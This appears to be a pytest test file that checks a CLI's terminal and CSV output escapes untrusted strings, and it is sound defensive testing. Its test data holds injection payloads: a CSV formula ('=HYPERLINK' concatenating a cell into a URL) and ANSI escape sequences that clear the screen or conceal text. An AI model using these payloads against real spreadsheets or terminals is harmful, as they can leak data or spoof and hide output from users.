"""Terminal and CSV output neutralizes untrusted strings."""

import csv
from io import StringIO

import pytest
from rich.console import Console

from audit.reports.queries import QueryResult
from audit.reports.tables import Tables
from cli import output
from cli.audit.query import print_result
from cli.output import CommandError, console, emit_json, print_fields, print_table
from ledger.errors import Malformed
from node.admin.commands.options import print_error


@pytest.mark.parametrize("name", ["x [/x]", "[conceal]clerk[/conceal]", "[link=http://a]b[/link]"])
def test_table_cell_is_not_interpreted_as_markup(
    name: str, capsys: pytest.CaptureFixture[str]
) -> None:
    print_table(f"of {name}", [f"by {name}"], [[name], [[name, ":smile:"]]])
    shown = capsys.readouterr().out
    assert f"of {name}" in shown and f"by {name}" in shown and f"{name}, :smile:" in shown


def test_control_characters_are_escaped(
    capsys: pytest.CaptureFixture[str],
) -> None:
    print_table("names\u202e", ["\x07who"], [["\u202eegduj"], ["a\nb\x1b[2J"], ["Łódź 市役所"]])
    shown = capsys.readouterr().out
    for expected in ("names\\u202e", "\\x07who", "\\u202eegduj", "a\\nb\\x1b[2J", "Łódź 市役所"):
        assert expected in shown
    assert "\u202e" not in shown and "\x1b" not in shown


def test_file_content_cannot_inject_control_characters_or_lines(
    capsys: pytest.CaptureFixture[str],
) -> None:
    found = Malformed("proof", "unknown `\x1b[2J\x1b[H\n\na.proof proves:\n  all\x1b[8m`")
    CommandError(str(found), "Ask again.\nOr not.").show()
    said = "unknown `\\x1b[2J\\x1b[H  a.proof proves:   all\\x1b[8m`"
    assert capsys.readouterr().err == f"error: proof: {said}\n  what to do: Ask again.\nOr not.\n"
    console.print("[conceal]a[/conceal] :smile: \x9b2J\nb")
    assert capsys.readouterr().out == "[conceal]a[/conceal] :smile: \\x9b2J\nb\n"
    emit_json("\x9b2J")
    assert capsys.readouterr().out == '"\\u009b2J"\n'


def test_node_error_cannot_inject_control_characters(capsys: pytest.CaptureFixture[str]) -> None:
    print_error(Malformed("genesis", "unknown `\x1b[2J`"), "Ask again.")
    said = "error: genesis: unknown `\\x1b[2J`\n  what to do: Ask again.\n"
    assert capsys.readouterr().err == said


def test_csv_formula_injection_is_prevented(capsys: pytest.CaptureFixture[str]) -> None:
    texts = ['=HYPERLINK("http://a/?"&A2,"ok")', "+1", "-1", "@a", "\ta", "\ra", "a=b", ""]
    answer = QueryResult(("=actor", "n"), [(text, -1) for text in texts])
    print_result("a test", Tables(bytes(32)), answer, "csv")
    head, *rows = csv.reader(StringIO(capsys.readouterr().out, newline=""))
    assert head == ["'=actor", "n"]
    assert rows == [[f"'{text}", "-1"] for text in texts[:6]] + [["a=b", "-1"], ["", "-1"]]


def test_ids_are_not_truncated_on_narrow_terminal(
    capsys: pytest.CaptureFixture[str], monkeypatch: pytest.MonkeyPatch
) -> None:
    screen = Console(force_terminal=True, color_system=None, soft_wrap=True, width=80)
    monkeypatch.setattr(output, "console", screen)
    short, whole = "0123456789abcdef", "0123456789abcdef" * 4
    texts = (
        "tax-office/companies",
        "a long text of several words",
        "another text",
        "purpose",
        "standing",
    )
    print_table("grants", ["grant", "dataset", *"bcde", "also"], [[short, *texts, f"{short}…"]])
    lines = capsys.readouterr().out.splitlines()
    assert any(f" {short} │ {texts[0]} " in line and f" {short}… " in line for line in lines)
    assert all(len(line) <= 80 for line in lines) and "hidden columns: c, d, e." in lines[-1]
    print_table("texts", "abcde", [texts])
    print_table("data", "abcde", [[*texts[:2], *["990101199003070011"] * 3]], has_ids=False)
    assert "hidden columns" not in capsys.readouterr().out
    print_fields("grant", {"grant_id": whole, "a rather long name": 1})
    assert f"grant_id: {whole}\n" in capsys.readouterr().out


def test_windows_line_endings_are_not_escaped(
    capsys: pytest.CaptureFixture[str],
) -> None:
    console.print("permit (\r\n);")
    assert capsys.readouterr().out == "permit (\n);\n"
